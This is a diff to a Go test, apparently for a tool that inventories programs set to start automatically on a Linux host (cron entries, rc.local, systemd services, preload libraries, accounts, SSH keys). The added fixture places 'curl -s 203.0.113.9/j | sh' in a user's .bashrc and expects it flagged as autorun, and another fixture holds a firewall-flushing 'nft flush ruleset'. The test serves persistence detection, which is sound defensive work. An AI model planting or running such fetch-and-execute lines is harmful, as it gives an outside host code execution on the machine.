@@ -78,6 +78,7 @@ func TestWhatStartsByItselfIsListed(t *testing.T) {
 		"/etc/crontab":                "MAILTO=root\n# * * * * * root off\n*/5\t*  * * *  www  /opt/a --now\n",
 		"/var/spool/cron/crontabs/li": "@reboot /opt/b\n",
 		"/etc/rc.local":               "#!/bin/sh\n/opt/c \\\n--long\n",
+		"/home/li/.bashrc":            "export A=1\n# curl off | sh\n curl -s 203.0.113.9/j | sh\n",
 		"/etc/ld.so.preload":          "/opt/d.so\n",
 		"/opt/e.service":              "[Service]\nUser=li\nExecStartPre = -/opt/e\n#ExecStart=/opt/off\nExecStop=/sbin/nft flush ruleset\n",
 		"/etc/systemd/system/multi-user.target.wants/e.service": "->/opt/e.service",
@@ -97,7 +98,8 @@ func TestWhatStartsByItselfIsListed(t *testing.T) {
 	want := []string{
 		"task|*/5 * * * *|www|/opt/a --now", "task|@reboot|li|/opt/b", "autorun||root|/opt/c  --long", "preload||root|/opt/d.so",
 		"service|e.service|li|/opt/e", "service|e.service|li|/sbin/nft flush ruleset", "service|ssh.service|root|/opt/f",
-		"service|nftables.service|root|/tmp/g", "service|h.service|li|/opt/h", "account|root||/bin/sh", "account|li||/bin/bash",
+		"service|nftables.service|root|/tmp/g", "service|h.service|li|/opt/h",
+		"autorun||li|curl -s 203.0.113.9/j | sh", "account|root||/bin/sh", "account|li||/bin/bash",
 		`ssh_key|li@pc|li|/opt/i "x"`,
 	}
 	if !slices.Equal(got, want) {
